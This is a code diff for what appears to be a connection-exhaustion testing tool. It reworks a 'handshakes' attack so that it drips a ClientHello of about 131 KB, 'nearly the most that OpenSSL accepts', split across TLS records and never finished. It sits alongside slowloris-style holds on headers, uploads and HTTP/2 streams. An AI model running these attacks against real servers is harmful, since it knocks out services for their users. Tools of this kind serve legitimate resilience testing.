@@ -37,12 +37,20 @@ _NO_WINDOW: Final = (4).to_bytes(2) + (0).to_bytes(4)
 """The HTTP/2 setting INITIAL_WINDOW_SIZE with the value 0, which forbids the server to send any body."""
 _STREAM_IDS: Final = range(1, 41, 2)  # as many streams as a gateway allows on one connection
 
-_HANDSHAKE_START: Final = bytes.fromhex("160301300001002ffc")
-"""The beginning of a TLS record that announces a ClientHello of 12 KiB."""
+_HELLO_BYTES: Final = 131_000  # nearly the most that OpenSSL accepts
+_RECORD_BYTES: Final = 16_384
+_HANDSHAKE_RECORD, _CLIENT_HELLO = b"\x16\x03\x01", b"\x01"
 
 
 def _dripping(start: bytes, drip: bytes, protocol: Protocol = Protocol.HTTP1) -> Script:
     return Script(pieces=(start, drip), pause=_DRIP_INTERVAL, drips=True, timeout=FOREVER, protocol=protocol)
+
+
+def _handshake(_: AttackTarget) -> Script:
+    hello = _CLIENT_HELLO + _HELLO_BYTES.to_bytes(3) + bytes(_HELLO_BYTES)
+    parts = (hello[start : start + _RECORD_BYTES] for start in range(0, len(hello), _RECORD_BYTES))
+    records = b"".join(_HANDSHAKE_RECORD + len(part).to_bytes(2) + part for part in parts)
+    return _dripping(records[:-_WITHHELD_BYTES], b"\0", Protocol.TLS)
 
 
 def _headers(target: AttackTarget) -> Script:
@@ -114,16 +122,12 @@ def _hold(
 
 HOLDS: Final[tuple[Attack, ...]] = (
     _hold("idle", "connections that send nothing", lambda _: Script(pieces=(), timeout=FOREVER), 500.0),
-    _hold(
-        "handshakes",
-        "TLS handshakes that never end (only for an https URL)",
-        lambda _: _dripping(_HANDSHAKE_START + bytes(11_000), b"\0", Protocol.TLS),
-        500.0,
-        needs_tls=True,
-    ),
     _hold("headers", "14 KB of headers that never end", _headers, 500.0),
     _hold("uploads", "bodies of 14 KB that never end", _upload(_SMALL_BODY_BYTES), 500.0),
     _hold("large-uploads", "bodies of 98 KB that never end", _upload(_LARGE_BODY_BYTES), 500.0),
     _hold("streams", "20 bodies that never end on each HTTP/2 connection", _streams, 300.0),
     _hold("responses", "20 responses that are never accepted on each HTTP/2 connection", _responses, 300.0),
+    _hold(
+        "handshakes", "TLS handshakes that never end (for an https URL)", _handshake, 500.0, needs_tls=True
+    ),
 )
